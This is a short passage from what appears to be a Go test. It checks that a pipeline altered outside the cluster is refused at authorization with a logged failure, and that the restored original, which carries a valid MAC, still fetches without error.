			return r.GetAction() == "authorize" && r.GetDecision() == "failed" &&
				strings.Contains(r.GetDetail(), "changed outside the cluster")
		})
	})
	forge(func(*fsm.Pipeline) {}) // restore the original, which has a valid MAC
	if _, err := fetch(ctx, p.train, encrypted("A", a)); err != nil {
		t.Errorf("the authentic pipeline: %v", err)
	}
}
